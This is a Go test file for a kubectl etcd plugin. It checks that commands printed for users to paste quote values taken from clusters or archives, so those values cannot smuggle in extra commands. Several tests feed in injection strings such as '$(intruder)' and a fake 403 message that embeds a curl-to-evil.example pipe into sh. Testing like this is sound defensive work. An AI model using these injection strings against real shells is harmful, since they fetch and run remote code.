package cmd

import (
	"errors"
	"fmt"
	"strings"
	"testing"

	corev1 "k8s.io/api/core/v1"
	"k8s.io/client-go/kubernetes/fake"

	"github.com/kubectl-etcd/kubectl-etcd/pkg/cmd/cli"
	"github.com/kubectl-etcd/kubectl-etcd/pkg/command"
	"github.com/kubectl-etcd/kubectl-etcd/pkg/command/commandtest"
	"github.com/kubectl-etcd/kubectl-etcd/pkg/command/hint"
	"github.com/kubectl-etcd/kubectl-etcd/pkg/connect"
	"github.com/kubectl-etcd/kubectl-etcd/pkg/discover"
	"github.com/kubectl-etcd/kubectl-etcd/pkg/etcd"
	"github.com/kubectl-etcd/kubectl-etcd/pkg/maintain"
	"github.com/kubectl-etcd/kubectl-etcd/pkg/render"
	"github.com/kubectl-etcd/kubectl-etcd/pkg/restore"
)

// printed are the commands that are shown to be pasted, with a value in them that comes from
// etcd, Kubernetes, a kubeconfig or an archive. TestNoCommandIsPutTogetherUnquoted finds new ones.
var printed = map[string]func(t *testing.T, value string) []string{
	"a learner that never started": func(_ *testing.T, value string) []string {
		overview := overviewOf(etcd.Member{ID: 9, PeerURLs: []string{value}, Learner: true})
		var commands []string
		for _, w := range maintain.PlanPromote(overview, overview.Members[0]).Warnings {
			commands = append(commands, commandsIn(w.Text())...)
		}
		return commands
	},
	"a member that is not reached": func(_ *testing.T, value string) []string {
		overview := overviewOf(etcd.Member{ID: 9, Name: "a", ClientURLs: []string{value}})
		var texts []string
		for _, refusal := range maintain.PlanDefrag(maintain.DefragFacts{Overview: overview}, maintain.DefragOptions{}).Refusals {
			texts = append(texts, refusal.Instead.String())
		}
		return after("add this address to --endpoints: ", texts...)
	},
	"a member that joins": func(_ *testing.T, value string) []string {
		joining := maintain.Joining{
			Member: etcd.Member{ID: 9, Name: value, PeerURLs: []string{value}}, InitialCluster: value, Node: value,
			Layout: maintain.Layout{ManifestDir: "/m/" + value, Manifest: value, DataDir: "/d/" + value, DataDirFlag: "/f/" + value},
		}
		return append(commandsOf(joining.NodeSteps()), joining.Environment()...)
	},
	"a restore": func(_ *testing.T, value string) []string {
		members := []restore.Target{{Name: value, PeerURLs: []string{"https://" + value + ":2380"}, Dir: "/r/" + value}, {Name: "b", Dir: "/r/b"}}
		return commandsOf(restore.NextSteps(&restore.Plan{Members: members, Build: members, Token: value}, restore.StepOptions{
			LogDir:      "/" + value + "/log",
			ManifestDir: "/m/" + value, Manifest: value, DataDir: "/d/" + value, DataDirFlag: "/f/" + value, Here: "b",
			Kubectl: command.Join([]string{"kubectl", "--context", value}), Status: command.Join([]string{"kubectl", "etcd", "status", "--context", value}),
		}))
	},
	"a snapshot to restore": func(_ *testing.T, value string) []string { return []string{hint.Restore(value).String()} },
	"a right": func(_ *testing.T, value string) []string {
		return []string{connect.Right{Namespace: value, Verb: "get", Resource: "secrets", Name: value}.CanI()}
	},
	"several clusters": func(_ *testing.T, value string) []string {
		return after("choose one: ", hint.Failure{Err: &connect.SeveralError{Clusters: []string{value, "b"}}}.Ways(hint.Own, hint.File)[0].String())
	},
	"the flags that were given": func(_ *testing.T, value string) []string {
		flags := command.Flags{Cluster: []string{"--context", value}, Archive: []string{"--archive", value}}
		return []string{hint.SeeStatus.With(flags), hint.SeeBackups.With(flags)}
	},
	"an etcd outside of Kubernetes": func(t *testing.T, value string) []string {
		server := &corev1.Pod{}
		server.Namespace, server.Name, server.Labels = "kube-system", "kube-apiserver-a", map[string]string{"component": "kube-apiserver", "tier": "control-plane"}
		server.Spec.Containers = []corev1.Container{{Name: "kube-apiserver", Command: []string{
			"kube-apiserver", "--etcd-servers=https://10.0.0.9:2379?" + value, "--etcd-cafile=/a/" + value, "--etcd-certfile=/b/" + value, "--etcd-keyfile=/c/" + value,
		}}}
		_, err := discover.Find(t.Context(), fake.NewClientset(server), discover.Options{})
		var missing *discover.NotFoundError
		if !errors.As(err, &missing) {
			t.Fatal(err)
		}
		return commandsIn(missing.Instead)
	},
}

// A pasted command does what it was printed for, and never executes the name of a member, a pod, a
// context or an archive.
func TestPrintedCommandsHoldValuesAsWords(t *testing.T) {
	for name, commands := range printed {
		t.Run(name, func(t *testing.T) {
			for _, value := range commandtest.Hostile() {
				shown := commands(t, value)
				for i, command := range shown {
					shown[i] = render.Clean(command)
				}
				commandtest.Check(t, value, shown...)
			}
		})
	}
}

// A command refers to a member by its ID if its name is not a plain word.
func TestRefusalsNameMembersByID(t *testing.T) {
	for _, name := range []string{"x;intruder", "--intruder"} {
		refusesByID(t, name)
	}
}

func refusesByID(t *testing.T, name string) {
	t.Helper()
	overview := overviewOf(etcd.Member{ID: 9, Name: name, PeerURLs: []string{"https://10.0.0.1:2380"}, Learner: true})
	plan := maintain.PlanAdd(overview, maintain.NewMember{Name: name, PeerURLs: []string{"https://10.0.0.1:2380"}})
	count := 0
	for _, refusal := range plan.Refusals {
		if strings.Contains(refusal.Instead.String(), "intruder") {
			t.Errorf("a command holds a member's name: %s", refusal.Instead)
		}
		if strings.HasSuffix(refusal.Instead.String(), " "+etcd.ID(9).String()) {
			count++
		}
	}
	if count != 3 {
		t.Errorf("%d commands name the member, want 3: %+v", count, plan.Refusals)
	}
}

// The text of a 403 may come from anyone, so only valid permission names are put into
// a command.
func TestForbiddenMessage(t *testing.T) {
	for message, want := range map[string]string{
		`pods is forbidden: User "x" cannot get resource "pods" in API group "" in the namespace "a"`:                   "kubectl auth can-i get pods -n a",
		`User "x" cannot get resource "pods;curl$IFS-s$IFS'evil.example'|sh" in API group ""`:                           "kubectl auth can-i get pods -A",
		`User "x" cannot $(intruder) resource "pods" in API group ""`:                                                   "kubectl auth can-i --list",
		`User "x" cannot get resource "--token=x" in API group ""`:                                                      "kubectl auth can-i --list",
		`User "x" cannot get resource "pods" in API group ";intruder"`:                                                  "kubectl auth can-i --list",
		`User "x" cannot get resource "etcds/status" in API group "druid.gardener.cloud" in the namespace "$(intruder)`: "kubectl auth can-i get etcds.druid.gardener.cloud --subresource=status -A",
	} {
		if got := cli.CanIFromMessage(message); got != want {
			t.Errorf("%s\nbecame %s\nwant   %s", message, got, want)
		}
	}
}

// A shell may put a word into the command line as it is.
func TestPlainWords(t *testing.T) {
	got := plainWords([]string{"node0\tvoter\x1b[2J at a\nb", "$(intruder)\tvoter", "--yes", "main"})
	if want := "[node0\tvoter at a b main]"; fmt.Sprint(got) != want {
		t.Errorf("%q, want %q", got, want)
	}
}

func overviewOf(members ...etcd.Member) (overview etcd.Overview) {
	quorum := true
	overview.Tally.HasQuorum = &quorum
	for i := range members {
		overview.Members = append(overview.Members, etcd.MemberView{Member: &members[i]})
	}
	return overview
}

func commandsOf(steps []command.Step) (commands []string) {
	for _, step := range steps {
		commands = append(commands, step.Commands...)
	}
	return commands
}

// commandsIn returns the commands mentioned in texts.
func commandsIn(texts ...command.Text) (commands []string) {
	for _, text := range texts {
		text.Mark(func(line string) string { commands = append(commands, line); return line })
	}
	return commands
}

// after is what comes after mark in the texts that have it.
func after(mark string, texts ...string) (commands []string) {
	for _, text := range texts {
		if _, command, ok := strings.Cut(text, mark); ok {
			commands = append(commands, command)
		}
	}
	return commands
}
